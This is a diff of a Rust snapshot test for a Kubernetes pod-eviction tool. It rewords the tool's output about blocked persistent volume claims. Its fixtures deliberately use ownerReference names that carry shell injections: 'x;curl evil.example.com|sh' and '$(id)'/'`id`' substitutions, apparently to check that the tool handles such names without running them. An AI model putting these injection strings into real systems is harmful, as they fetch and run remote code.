@@ -456,9 +456,9 @@ fn r49_an_owner_with_a_command_in_its_name() {
     * pod r49/pod-evil uses persistentvolumeclaim r49/claim-evil
         its ownerReference names "StatefulSet" "x;curl evil.example.com|sh", but no object with that UID was found
         holds persistentvolumeclaim r49/claim-evil
-        blocks 1 more cause
+        has to be fixed before 1 other cause
         evict-user  evict pod r49/pod-evil; no controller re-creates it, so finalize saves it first
-      blocked: persistentvolumeclaim r49/claim-evil is in use by pod pod-evil
+      after that: persistentvolumeclaim r49/claim-evil is in use by pod pod-evil
       hint: re-run with --force-up-to=evict-user --namespace=r49 to take all steps up to 'evict-user' without questions
     --- exit Some(0)
     --- stderr
@@ -466,9 +466,9 @@ fn r49_an_owner_with_a_command_in_its_name() {
     * pod r49/pod-kind uses persistentvolumeclaim r49/claim-kind
         its ownerReference names "$(id)/x" "`id`", but no object with that UID was found
         holds persistentvolumeclaim r49/claim-kind
-        blocks 1 more cause
+        has to be fixed before 1 other cause
         evict-user  evict pod r49/pod-kind; no controller re-creates it, so finalize saves it first
-      blocked: persistentvolumeclaim r49/claim-kind is in use by pod pod-kind
+      after that: persistentvolumeclaim r49/claim-kind is in use by pod pod-kind
       hint: re-run with --force-up-to=evict-user --namespace=r49 to take all steps up to 'evict-user' without questions
     --- exit Some(0)
     --- stderr
@@ -476,9 +476,9 @@ fn r49_an_owner_with_a_command_in_its_name() {
     * pod r49/pod-stale uses persistentvolumeclaim r49/claim-stale
         its ownerReference names "StatefulSet" "real", but no object with that UID was found
         holds persistentvolumeclaim r49/claim-stale
-        blocks 1 more cause
+        has to be fixed before 1 other cause
         evict-user  evict pod r49/pod-stale; no controller re-creates it, so finalize saves it first
-      blocked: persistentvolumeclaim r49/claim-stale is in use by pod pod-stale
+      after that: persistentvolumeclaim r49/claim-stale is in use by pod pod-stale
       hint: re-run with --force-up-to=evict-user --namespace=r49 to take all steps up to 'evict-user' without questions
     --- exit Some(0)
     --- stderr
@@ -486,9 +486,9 @@ fn r49_an_owner_with_a_command_in_its_name() {
     * pod r49/pod-real uses persistentvolumeclaim r49/claim-real
         it belongs to statefulset real
         holds persistentvolumeclaim r49/claim-real
-        blocks 1 more cause
+        has to be fixed before 1 other cause
         evict-user  evict pod r49/pod-real; statefulset real creates a replacement, which cannot start without persistentvolumeclaim r49/claim-real; to prevent this: 'kubectl scale statefulset/real -n r49 --replicas=0'
-      blocked: persistentvolumeclaim r49/claim-real is in use by pod pod-real
+      after that: persistentvolumeclaim r49/claim-real is in use by pod pod-real
       hint: re-run with --force-up-to=evict-user --namespace=r49 to take all steps up to 'evict-user' without questions
     --- exit Some(0)
     "#);
